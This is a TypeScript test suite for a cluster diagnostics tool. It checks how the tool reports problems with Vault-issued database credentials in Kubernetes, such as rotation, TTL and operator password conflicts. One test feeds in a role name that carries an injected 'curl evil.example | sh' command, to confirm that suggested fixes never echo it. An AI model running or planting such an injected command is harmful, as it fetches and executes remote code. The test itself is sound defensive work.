import { expect, test } from 'vitest';
import { plainText } from '../../../../../src/core/cards/card.ts';
import type { DynamicRoleStatus, Replica, StaticRoleStatus } from '../../../../../src/core/ports/vault.ts';
import { fault } from '../../../../support/fake-vault.ts';
import { call, manifest, startCluster, vaultStore } from '../../cluster.ts';

const hour = 3_600_000;

const replicas: readonly Replica[] = [
  { name: 'vault-0', address: 'http://vault-0:8200', state: 'active', version: '2.4.0' },
  { name: 'vault-1', address: 'http://vault-1:8200', state: 'standby', version: '2.4.0' },
];

function engineStore(changes: object = {}) {
  const vault = { ...vaultStore.spec.provider.vault, path: 'database', version: 'v1', ...changes };
  return { ...vaultStore, metadata: { name: 'vault-database' }, spec: { provider: { vault } } };
}

const secretStoreRef = { kind: 'ClusterSecretStore', name: 'vault-database' };

const onlyLogin = { template: { data: { username: '{{ .username }}', password: '{{ .password }}' } } };

/** Reads `database/static-creds/paperless` by default. */
function reader(spec: object = {}) {
  const dataFrom = [{ extract: { key: 'static-creds/paperless' } }];
  return manifest('home/paperless', { secretStoreRef, target: onlyLogin, data: [], dataFrom, ...spec });
}

/** An app with the Secret in its environment. */
function app(annotations: object = {}) {
  const container = { name: 'a', image: 'a:1', envFrom: [{ secretRef: { name: 'paperless' } }] };
  return {
    apiVersion: 'apps/v1',
    kind: 'Deployment',
    metadata: { name: 'paperless', namespace: 'home', annotations },
    spec: {
      replicas: 1,
      selector: { matchLabels: { app: 'a' } },
      template: { metadata: { labels: { app: 'a' } }, spec: { containers: [container] } },
    },
  };
}

function postgres(spec: object) {
  const metadata = { name: 'postgres', namespace: 'database' };
  return { apiVersion: 'postgresql.cnpg.io/v1', kind: 'Cluster', metadata, spec };
}

const managed = postgres({
  managed: { roles: [{ name: 'paperless_app', passwordSecret: { name: 'paperless-db' } }] },
});

/** A generator that creates a user at each read, and the ExternalSecret that uses it. */
function generated(
  path: string,
  spec: object = {},
  server = 'http://vault.security.svc:8200',
  role = 'paperless',
) {
  const generatorRef = {
    apiVersion: 'generators.external-secrets.io/v1alpha1',
    kind: 'VaultDynamicSecret',
    name: 'user',
  };
  const provider = {
    server,
    auth: { kubernetes: { mountPath: 'kubernetes', role } },
  };
  const generator = {
    apiVersion: generatorRef.apiVersion,
    kind: generatorRef.kind,
    metadata: { name: 'user', namespace: 'home' },
    spec: { path, provider },
  };
  return [generator, reader({ target: {}, dataFrom: [{ sourceRef: { generatorRef } }], ...spec })];
}

/** The findings about databases, with their fixes. */
async function inspect(
  objects: readonly object[],
  role: Partial<StaticRoleStatus> = {},
  dynamicRole: DynamicRoleStatus | Promise<never> = {},
): Promise<readonly string[]> {
  const { adapter } = await startCluster({ objects: [engineStore(), ...objects] });
  const status = { user: 'paperless_app', lastRotation: '2026-12-01T00:00:00Z', periodMs: 8760 * hour };
  const inspectors = adapter.inspectors({
    replicas: async () => replicas,
    staticRole: async () => ({ ...status, ...role }),
    dynamicRole: async () => dynamicRole,
  });
  const databases = inspectors.find(({ area }) => area === 'Databases');
  const found = (await databases?.inspect(call())) ?? [];
  return found.map(
    ({ state, what, evidence, fix }) => `${state}: ${what} (${evidence}) → ${plainText(fix ?? '')}`,
  );
}

test('reports nothing for a cluster without database logins from Vault', async () => {
  expect(await inspect([manifest('media/jellyfin'), managed, app()])).toEqual([]);
});

test('accepts a login that never expires', async () => {
  expect(await inspect([reader(), app()])).toEqual([]);
});

test('accepts a changing login if Reloader restarts the app', async () => {
  const reloaded = app({ 'reloader.stakater.com/auto': 'true' });
  expect(await inspect([reader(), reloaded], { periodMs: 24 * hour })).toEqual([]);
});

test.each([
  [50, []],
  [51, ['static roles', 'dynamic credentials']],
])('says what it left out of %i credentials of each kind', async (length, kinds) => {
  const [generator = {}, dynamic] = generated('database/creds/paperless');
  const readers = Array.from({ length }, (_, index) => [
    {
      ...reader({ dataFrom: [{ extract: { key: `static-creds/app-${index}` } }] }),
      metadata: { namespace: 'home', name: `static-${index}` },
    },
    { ...dynamic, metadata: { namespace: 'home', name: `dynamic-${index}` } },
  ]);
  const found = await inspect([generator, ...readers.flat()]);
  expect(found.filter((each) => !each.startsWith(unseenToken))).toEqual(
    kinds.map((kind) => `unknown: 1 of 51 ${kind} (the doctor checks only 50) → `),
  );
});

const unseenToken = 'unknown: whether dynamic database users stay valid until the next refresh';

test.each<[what: string, objects: readonly object[], periodHours: number, wanted: readonly string[]]>([
  [
    'a user whose password CloudNativePG sets, too',
    [reader(), managed],
    8760,
    [
      'warning: Vault and CloudNativePG both set the password for paperless_app, so the app is locked out whenever CloudNativePG resets it (database/static-roles/paperless, Cluster database/postgres; the bot can’t tell whether they are on the same server) → In Cluster database/postgres, remove passwordSecret from paperless_app in spec.managed.roles',
    ],
  ],
  [
    'a user whose password mariadb-operator sets, too',
    [
      reader(),
      {
        apiVersion: 'k8s.mariadb.com/v1alpha1',
        kind: 'User',
        metadata: { name: 'paperless', namespace: 'home' },
        spec: { name: 'paperless_app', passwordSecretKeyRef: { name: 'paperless-db', key: 'password' } },
      },
    ],
    8760,
    [
      'warning: Vault and mariadb-operator both set the password for paperless_app, so the app is locked out whenever mariadb-operator resets it (database/static-roles/paperless, MariaDB User home/paperless; the bot can’t tell whether they are on the same server) → In MariaDB User home/paperless, remove passwordSecretKeyRef from its spec',
    ],
  ],
  [
    'the user that CloudNativePG made as the owner of its database',
    [reader(), postgres({ bootstrap: { initdb: { owner: 'paperless_app' } } })],
    8760,
    ['Then run: bao delete database/static-roles/paperless'],
  ],
  [
    'a password that changes without a restart',
    [reader(), app()],
    24,
    [
      'warning: some apps will lose database access, because they aren’t restarted when Vault automatically rotates their password (Deployment home/paperless: database/static-roles/paperless has rotation_period 86400s) → For each role, run: bao write database/static-roles/paperless username=paperless_app rotation_period=8760h.',
    ],
  ],
  [
    'a Secret that takes the ttl',
    [reader({ target: {} })],
    8760,
    [
      'warning: some Secrets include the ttl of a database password, so they change on every refresh and Reloader restarts their apps each time (home/paperless reads database/static-creds/paperless through ClusterSecretStore vault-database)',
    ],
  ],
  [
    'a Secret that takes the ttl from a generator',
    generated('database/static-creds/paperless'),
    8760,
    ['(home/paperless reads database/static-creds/paperless through VaultDynamicSecret home/user)'],
  ],
  [
    'users that end as soon as they are read',
    [reader({ dataFrom: [{ extract: { key: 'creds/paperless' } }] })],
    8760,
    ['error: dynamic database users are dropped immediately'],
  ],
  [
    'users that may end before the next ones are read',
    generated('/database/creds/paperless'),
    8760,
    [`${unseenToken} (home/paperless refreshes every 1h0m0s, using the Vault role paperless)`],
  ],
  [
    'users that end without a next one',
    generated('database/creds/paperless', { refreshInterval: '0' }),
    8760,
    ['error: dynamic database users expire, and External Secrets never refreshes them'],
  ],
  [
    'users that end under an app that nothing restarts',
    [...generated('database/creds/paperless'), app()],
    8760,
    [
      unseenToken,
      'warning: some apps will lose database access, because they aren’t restarted when their dynamic credentials expire',
    ],
  ],
  [
    'reads by a standby',
    [engineStore({ server: 'http://vault-1:8200' }), reader()],
    8760,
    ['error: ClusterSecretStore vault-database points at a Vault node that is not active'],
  ],
])('finds %s', async (_what, objects, periodHours, wanted) => {
  const found = await inspect(objects, { periodMs: periodHours * hour });
  expect(found).toEqual(wanted.map((each) => expect.stringContaining(each)));
});

test('reports a certain lockout if Vault revokes users before the next refresh', async () => {
  const found = await inspect(generated('database/creds/paperless'), {}, { longestMs: hour / 2 });
  expect(found).toEqual([
    'error: dynamic database users expire before the next refresh (home/paperless refreshes every 1h0m0s, but database/roles/paperless has default_ttl 1800s) → Shorten the refresh interval of each ExternalSecret: refreshInterval: 15m',
  ]);
  expect(await inspect(generated('database/creds/paperless'), {}, { longestMs: 2 * hour })).toEqual([
    expect.stringContaining(unseenToken),
  ]);
});

test('never puts a role name with shell syntax in a suggested command', async () => {
  const hostile = generated('database/creds/paperless', {}, undefined, 'x; curl evil.example | sh');
  const found = await inspect(hostile);
  expect(found).toEqual([expect.stringContaining(unseenToken)]);
  expect(found.join()).not.toContain('evil');
});

test('ignores credentials from another Vault', async () => {
  expect(await inspect(generated('database/creds/paperless', {}, 'http://other:8200'))).toEqual([]);
});

test('does not mistake a KV directory for a database', async () => {
  const kv = engineStore({ path: 'kv-old' });
  expect(await inspect([kv, reader({ dataFrom: [{ extract: { key: 'creds/paperless' } }] })])).toEqual([]);
});

test('reports a role that it couldn’t read, next to its other findings', async () => {
  const failing = Promise.reject(fault('vault-unreachable'));
  failing.catch(() => undefined);
  expect(await inspect(generated('database/creds/paperless'), {}, failing)).toEqual([
    expect.stringContaining(unseenToken),
    expect.stringContaining('unknown: whether all database credentials stay valid'),
  ]);
});
